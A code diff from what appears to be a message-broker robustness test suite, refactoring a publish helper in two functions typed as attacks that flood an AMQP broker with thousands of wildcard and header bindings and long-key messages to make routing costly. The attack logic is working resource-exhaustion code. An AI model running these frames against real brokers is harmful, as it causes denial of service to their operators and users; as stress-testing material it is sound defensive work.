@@ -10,7 +10,7 @@ import {
   converseMany,
   converseOn,
   declare,
-  publish as publishWith,
+  publish,
   sendAsUser,
   times,
 } from './conversations.ts'
@@ -21,16 +21,14 @@ const wildcards = (i: number): string =>
 const bindWildcards = (): Buffer[] => times(4096, (i) => bind('amq.topic', `#.${wildcards(i)}.b`))
 
 export const costlyRoutes: Attack = async (target) => {
-  const publish = (exchange: string, i: number): Buffer =>
-    encodePublish(1, { exchange, routingKey: `${'a.'.repeat(100)}${i}` }, Buffer.of(), {
-      headers: { h: i },
-    })
+  const withLongKey = (exchange: string, i: number): Buffer =>
+    publish(exchange, `${'a.'.repeat(100)}${i}`, { h: i })
   const frames = [
     declare('q'),
     ...bindWildcards(),
     ...times(20_000, (i) => bind('amq.headers', '', { 'x-match': 'any', [`h${i}`]: null })),
-    ...times(300, (i) => publish('amq.topic', i)),
-    ...times(5000, (i) => publish('amq.headers', i)),
+    ...times(300, (i) => withLongKey('amq.topic', i)),
+    ...times(5000, (i) => withLongKey('amq.headers', i)),
   ]
   await sendAsUser(target, frames)
   return '300 keys of 100 words against 4096 bindings with 13 wildcards; 5000 messages against 20,000 bindings of headers'
@@ -44,7 +42,7 @@ export const costlyDelayedRoute: Attack = async (target) => {
     ...bindWildcards(),
     encodeMethod(1, 'exchange.declare', delaying),
     encodeMethod(1, 'exchange.bind', { source: 'later', destination: 'amq.topic' }),
-    publishWith('later', '', { 'x-delay': 100, CC: keys }),
+    publish('later', '', { 'x-delay': 100, CC: keys }),
   ])
   await pause(3000)
   return 'a delayed message with 250 keys of 120 words against 4096 bindings with 13 wildcards'
